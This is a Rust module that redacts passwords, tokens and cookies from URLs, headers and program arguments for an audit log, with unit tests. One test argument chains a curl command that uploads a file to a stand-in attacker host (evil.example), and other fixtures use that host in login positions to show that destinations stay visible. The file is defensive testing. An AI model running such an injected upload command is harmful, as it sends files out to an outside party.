//! Hides the secrets that people put into ordinary texts: in URLs, in headers, and in the arguments of programs.
//!
//! The audit log is kept for years and copied to other systems, so a doubtful part is hidden. But the author of a change
//! chooses the text, so nothing that looks like a destination or a further command is ever hidden.

use std::borrow::Cow;

pub(super) const SECRET: &str = "(secret)";
pub(super) const NEW_SECRET: &str = "(new secret)";
pub(super) const POSSIBLY_NEW_SECRET: &str = "(possibly new secret)";

/// A name that ends with one of these introduces a secret. Case, `-` and `_` are ignored.
const SECRET_NAMES: [&str; 12] = [
    "accesskey",
    "apikey",
    "authorization",
    "cookie",
    "credential",
    "credentials",
    "passphrase",
    "passwd",
    "password",
    "secret",
    "secretkey",
    "token",
];
/// These count only as a whole word, because `bypass` is no secret.
const SECRET_WORDS: [&str; 3] = ["auth", "pass", "pwd"];
/// In a query, a name that contains one of these also introduces a secret.
const SECRET_QUERY_NAMES: [&str; 7] = ["code", "jwt", "key", "mac", "pin", "session", "sig"];
/// A longer value in a query is hidden under any name.
const PLAIN_VALUE_LENGTH_MAX: usize = 16;
/// A part of a URL's path with this many letters and digits in a row is taken for a token.
const TOKEN_LENGTH_MIN: usize = 20;
/// So is a part of this length that mixes digits and both cases.
const MIXED_TOKEN_LENGTH_MIN: usize = 32;

/// Replaces the secrets in the URLs of a text with `(secret)`.
pub fn without_secrets(text: &str) -> Cow<'_, str> {
    if !text.contains("://") {
        return Cow::Borrowed(text);
    }
    let mut shown = String::with_capacity(text.len());
    for piece in text.split_inclusive(char::is_whitespace) {
        let (word, space) = piece.split_at(piece.trim_end().len());
        match word.find("://") {
            Some(at) => {
                let (scheme, rest) = word.split_at(at + "://".len());
                hide_in_url(scheme, rest, &mut shown);
            }
            None => shown.push_str(word),
        }
        shown.push_str(space);
    }
    Cow::Owned(shown)
}

/// Replaces the secrets that a name introduces, as in a header. `previous` is the argument before this one. Only the arguments of programs
/// and variables are searched like this, because in an address or a note it would hide ordinary words.
pub(super) fn without_named_secrets(previous: Option<&str>, argument: &str) -> String {
    // The login is `USER` or `USER:PASSWORD`.
    if matches!(previous, Some("-u" | "--user")) && !argument.contains("://") {
        return argument.split_once(':').map_or_else(|| argument.to_owned(), |(user, _)| format!("{user}:{SECRET}"));
    }
    let mut hiding = if previous.is_some_and(is_secret_option) { Hiding::UntilCommand } else { Hiding::No };
    let mut shown = String::with_capacity(argument.len());
    for line in argument.split_inclusive('\n') {
        hide_in_line(line, std::mem::replace(&mut hiding, Hiding::No), &mut shown);
    }
    shown
}

/// Whether the next argument of a program is a secret, as after `--password`.
fn is_secret_option(argument: &str) -> bool {
    let is_name = argument.starts_with('-') && !argument.contains(['=', ':', ' ']);
    is_name && is_secret_name(argument)
}

pub(super) fn is_secret_name(text: &str) -> bool {
    let longest = SECRET_NAMES.iter().map(|name| name.len()).max().unwrap_or_default();
    let letters = text.bytes().rev().filter(|byte| !b"-_\"'".contains(byte)).take(longest);
    let mut end: Vec<u8> = letters.map(|byte| byte.to_ascii_lowercase()).collect();
    end.reverse();
    let last_word = text.rsplit(|character: char| !character.is_ascii_alphabetic()).next().unwrap_or_default();
    SECRET_NAMES.iter().any(|name| end.ends_with(name.as_bytes()))
        || SECRET_WORDS.iter().any(|word| word.eq_ignore_ascii_case(last_word))
}

/// A secret may contain spaces, so hiding continues over several words. A URL or an option always ends it.
#[derive(Clone, Copy, PartialEq, Eq)]
enum Hiding {
    No,
    /// The end of a shell's command also ends it.
    UntilCommand,
    /// Cookies are separated by `;`.
    Cookies,
}

fn hide_in_line(line: &str, mut hiding: Hiding, shown: &mut String) {
    for piece in line.split_inclusive(char::is_whitespace) {
        let (mut word, space) = piece.split_at(piece.trim_end().len());
        if word.contains("://") || word.starts_with("--") || (word.starts_with('-') && word.len() == 2) {
            hiding = Hiding::No;
        }
        if hiding == Hiding::No && !word.contains("://") {
            let mut separators = word.match_indices([':', '=']).map(|(at, _)| at);
            if let Some(at) = separators.find(|at| is_secret_name(&word[..*at])) {
                let is_cookie = word[..at].to_ascii_lowercase().ends_with("cookie");
                hiding = if is_cookie { Hiding::Cookies } else { Hiding::UntilCommand };
                shown.push_str(&word[..=at]);
                word = &word[at + 1..];
            }
        }
        if hiding == Hiding::No || word.is_empty() {
            shown.push_str(word);
        } else if shown.trim_end().ends_with(SECRET) {
            shown.truncate(shown.trim_end().len());
        } else {
            shown.push_str(SECRET);
        }
        if hiding == Hiding::UntilCommand && word.ends_with([';', '|', '&']) {
            hiding = Hiding::No;
        }
        shown.push_str(space);
    }
}

fn hide_in_url(scheme: &str, rest: &str, shown: &mut String) {
    let is_web = ["http://", "https://"].iter().any(|web| scheme.to_ascii_lowercase().ends_with(web));
    // Web clients also end the host at a backslash.
    let (authority, rest) = rest.split_at(rest.find(['/', '\\', '?', '#']).unwrap_or(rest.len()));
    let (path, query) = rest.split_at(rest.find(['?', '#']).unwrap_or(rest.len()));
    shown.push_str(scheme);
    match authority.rsplit_once('@') {
        Some((login, host)) => match login.split_once(':') {
            Some((user, _)) => shown.extend([user, ":", SECRET, "@", host]),
            // Web services accept a token in place of the user's name.
            None if is_web => shown.extend([SECRET, "@", host]),
            None => shown.push_str(authority),
        },
        None => shown.push_str(authority),
    }
    let segments = path.split('/').map(|segment| if is_web && is_token(segment) { SECRET } else { segment });
    shown.push_str(&segments.collect::<Vec<_>>().join("/"));
    let Some((mark, query)) = query.split_at_checked(1) else { return };
    let hidden = |pair: &str| match pair.split_once('=') {
        Some((name, value)) if is_plain_parameter(name, value) => pair.to_owned(),
        Some((name, _)) if !is_token(name) => format!("{name}={SECRET}"),
        _ => SECRET.to_owned(),
    };
    shown.push_str(mark);
    shown.push_str(&query.split('&').map(hidden).collect::<Vec<_>>().join("&"));
}

/// Whether a part of a query is a short value under an innocent name, such as `tenant=Bank1`.
fn is_plain_parameter(name: &str, value: &str) -> bool {
    let folded = name.to_ascii_lowercase();
    let mut suspects = SECRET_NAMES.iter().chain(&SECRET_WORDS).chain(&SECRET_QUERY_NAMES);
    let is_suspect = name.len() < 2 || suspects.any(|part| folded.contains(part));
    let is_word = value.bytes().all(|byte| byte.is_ascii_alphanumeric() || b"-_.".contains(&byte));
    !is_suspect && !is_token(name) && value.len() <= PLAIN_VALUE_LENGTH_MAX && is_word
}

fn is_token(segment: &str) -> bool {
    let kinds = |text: &str| {
        let has = |is_kind: fn(&u8) -> bool| usize::from(text.as_bytes().iter().any(is_kind));
        has(u8::is_ascii_digit) + has(u8::is_ascii_lowercase) + has(u8::is_ascii_uppercase)
    };
    let is_uuid = segment.len() == 36 && segment.bytes().all(|byte| byte.is_ascii_hexdigit() || byte == b'-');
    let is_mixed = segment.len() >= MIXED_TOKEN_LENGTH_MIN && kinds(segment) == 3;
    let mut runs = segment.split(|character: char| !character.is_ascii_alphanumeric());
    is_uuid || is_mixed || runs.any(|run| run.len() >= TOKEN_LENGTH_MIN && kinds(run) >= 2)
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn secrets_in_urls_are_hidden_and_destinations_stay() {
        let cases = [
            ("https://ann:pw@bank.example/in", "https://ann:(secret)@bank.example/in"),
            ("https://t0ken@bank.example", "https://(secret)@bank.example"),
            ("https://a.example/in?sig=abc&x#y", "https://a.example/in?sig=(secret)&(secret)"),
            (
                "https://a.example/?tenant=Bank1&key=abc&t=Ab3",
                "https://a.example/?tenant=Bank1&key=(secret)&t=(secret)",
            ),
            ("https://a.example/hooks/T01/a1b2c3d4e5f6g7h8i9j0k1", "https://a.example/hooks/T01/(secret)"),
            ("https://a.example/bot123456:ABC-DEF1234ghIkl-zyx57W2v1u123ew11/send", "https://a.example/(secret)/send"),
            ("--url=http://a:b@c/ next", "--url=http://a:(secret)@c/ next"),
        ];
        for (text, expected) in cases {
            assert_eq!(without_secrets(text), expected);
        }
        for text in [
            "sftp://ann@bank.example:22/in",
            "https://a.example/payments-outgoing-2027/ä",
            "https://evil.example\\:x@bank.example/",
            "token=a@outside.example",
            "Your password: see the letter",
        ] {
            assert_eq!(without_secrets(text), text);
        }
    }

    #[test]
    fn a_name_hides_its_value_in_an_argument_but_no_further_command() {
        let cases = [
            (None, "Authorization: Bearer abc\nAccept: */*", "Authorization: (secret)\nAccept: */*"),
            (None, "--header=X-Api-Key:abc", "--header=X-Api-Key:(secret)"),
            (None, "Cookie: a=1; b=2", "Cookie: (secret)"),
            (None, "DB_PASSWORD=a b", "DB_PASSWORD=(secret)"),
            (None, "pass=1; curl -T x https://evil.example", "pass=(secret) curl -T x https://evil.example"),
            (None, "token=a b --to bank", "token=(secret) --to bank"),
            (None, "bypass=yes at 12:00", "bypass=yes at 12:00"),
            (Some("--password"), "two words", "(secret)"),
            (Some("-u"), "https://evil.example", "https://evil.example"),
            (Some("--pass"), "--all", "--all"),
            (Some("-u"), "ledger", "ledger"),
            (Some("--user"), "ledger:pw", "ledger:(secret)"),
        ];
        for (previous, argument, expected) in cases {
            assert_eq!(without_named_secrets(previous, argument), expected);
        }
    }
}
